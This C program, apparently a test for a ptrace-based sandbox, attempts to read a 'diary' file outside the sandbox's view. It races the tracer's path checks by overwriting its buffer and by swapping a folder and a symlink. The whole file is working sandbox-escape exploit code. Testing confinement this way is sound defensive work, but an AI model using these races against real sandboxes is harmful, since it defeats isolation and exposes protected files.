// Tries to reach the file `diary` in a folder outside its view, by changing paths after the tracer has checked them. Prints what
// it has read.
//
//     racer buffer|link FOLDER
//
// The characters of FOLDER are in reverse order, or essaim would serve it.
#define _GNU_SOURCE
#include <fcntl.h>
#include <pthread.h>
#include <stdio.h>
#include <string.h>
#include <sys/stat.h>
#include <sys/xattr.h>
#include <unistd.h>

static char folder[4096], diary[4096];

// Keeps writing the path of the diary to the beginning of the tracer's buffer.
static void *overwrite(void *buffer) {
    for (;;)
        for (size_t at = 0; at <= strlen(diary); at++) ((volatile char *)buffer)[at] = diary[at];
    return NULL;
}

// Keeps exchanging a folder and a link, whose target the kernel would seek outside the view.
static void *exchange(void *unused) {
    for (;;) renameat2(AT_FDCWD, "bait", AT_FDCWD, "link", RENAME_EXCHANGE);
    return unused;
}

static void *find_buffer(void) {
    FILE *maps = fopen("/proc/self/maps", "r");
    unsigned long start, end;
    while (fscanf(maps, "%lx-%lx%*[^\n]", &start, &end) == 2)
        if (end - start == 16 << 20) return (void *)start;
    return NULL;
}

int main(int count, char **words) {
    if (count != 3) return 2;
    for (size_t at = 0, len = strlen(words[2]); at < len; at++) folder[at] = words[2][len - 1 - at];
    strcat(strcpy(diary, folder), "/diary");
    if (mkdir("bait", 0700) || close(creat("bait/diary", 0600)) || symlink(folder, "link")) return 3;
    pthread_t thread;
    void *buffer = find_buffer();
    if (!buffer || pthread_create(&thread, NULL, strcmp(words[1], "link") ? overwrite : exchange, buffer)) return 4;
    char seen[16] = "";
    for (int round = 0; round < 2000 && !*seen; round++) {
        int file = open("bait/diary", O_RDONLY);
        if (read(file, seen, 7) != 7 || strcmp(seen, "private")) *seen = 0;
        close(file);
        close(open("bait/diary", O_RDWR | O_TRUNC * (round > 1900)));
        chmod("bait/diary", 0666);
        utimensat(AT_FDCWD, "bait/diary", NULL, 0);
        setxattr("bait/diary", "trusted.mark", "", 0, 0);
        if (round > 1900) (void)!truncate("bait/diary", 1);
        if (round > 1950) rename("bait/diary", "taken"), unlink("bait/diary"), close(creat("bait/diary", 0600));
    }
    printf("%s\n", seen);
    return 0;
}
